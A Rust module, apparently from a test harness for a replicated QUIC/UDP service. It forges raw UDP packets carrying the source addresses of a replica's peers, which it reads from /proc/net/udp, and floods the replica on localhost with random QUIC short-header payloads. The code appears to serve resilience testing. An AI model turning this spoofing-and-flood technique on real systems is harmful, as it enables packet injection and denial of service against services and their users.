//! UDP packets that bear a peer's address, and so reach the sockets of a replica's open paths.
//!
//! The attacker reads the paths' addresses from the kernel, as one on the network would see them.

use std::{
    fs, io,
    net::{Ipv4Addr, SocketAddrV4},
    sync::Arc,
    thread,
    time::{Duration, Instant},
};

use anyhow::{Context, Result};
use socket2::{Domain, Protocol, Socket, Type};

use super::Attacker;

const LOOK_INTERVAL: Duration = Duration::from_millis(100);
const UDP_HEADER_BYTES: usize = 8;
const PACKET_BYTES: usize = 1200;

/// Whether this process may choose a packet's source, which takes `CAP_NET_RAW`.
pub fn can_forge_packets() -> bool {
    raw_socket().is_ok()
}

fn raw_socket() -> io::Result<Socket> {
    const IPPROTO_RAW: i32 = 255;
    Socket::new(Domain::IPV4, Type::RAW, Some(Protocol::from(IPPROTO_RAW)))
}

/// Sends as fast as one thread can.
pub(super) fn launch(attacker: &Arc<Attacker>) -> Result<()> {
    let socket = raw_socket().context("forging packets takes CAP_NET_RAW")?;
    let (attacker, port) = (attacker.clone(), attacker.order.peer_port);
    attacker.effort.lock().connections += 1;
    let replica = SocketAddrV4::new(Ipv4Addr::LOCALHOST, port).into();
    thread::spawn(move || {
        loop {
            let packets = Vec::from_iter(peers_of(port).into_iter().map(|it| packet(it, port)));
            let (until, mut sent) = (Instant::now() + LOOK_INTERVAL, 0);
            for packet in packets.iter().cycle().take_while(|_| Instant::now() < until) {
                sent += socket.send_to(packet, &replica).unwrap_or(0);
            }
            attacker.effort.lock().bytes_sent += sent as u64;
            thread::sleep(until.saturating_duration_since(Instant::now()));
        }
    });
    Ok(())
}

/// The remote ends of the connected UDP sockets at this port.
fn peers_of(port: u16) -> Vec<SocketAddrV4> {
    let address = |text: &str| {
        let (host, port) = text.split_once(':')?;
        let host = u32::from_str_radix(host, 16).ok()?.to_ne_bytes().into();
        Some(SocketAddrV4::new(host, u16::from_str_radix(port, 16).ok()?))
    };
    let remote = |line: &str| {
        let mut ends = line.split_whitespace().skip(1).map(address);
        let (local, remote) = (ends.next()??, ends.next()??);
        (local.port() == port && remote.ip().is_loopback()).then_some(remote)
    };
    fs::read_to_string("/proc/net/udp").unwrap_or_default().lines().filter_map(remote).collect()
}

/// IPv4, UDP and a short header of QUIC. The kernel fills in the first's length and checksum.
fn packet(from: SocketAddrV4, to_port: u16) -> Vec<u8> {
    let mut payload = [0; PACKET_BYTES];
    rand::fill(&mut payload[..]);
    payload[0] = 0x40;
    let ip = [0x45, 0, 0, 0, 0, 0, 0, 0, 64, 17, 0, 0];
    let hosts = [from.ip().octets(), Ipv4Addr::LOCALHOST.octets()].concat();
    let udp = [from.port(), to_port, (UDP_HEADER_BYTES + PACKET_BYTES) as u16, 0];
    [&ip[..], &hosts, &udp.map(u16::to_be_bytes).concat(), &payload].concat()
}
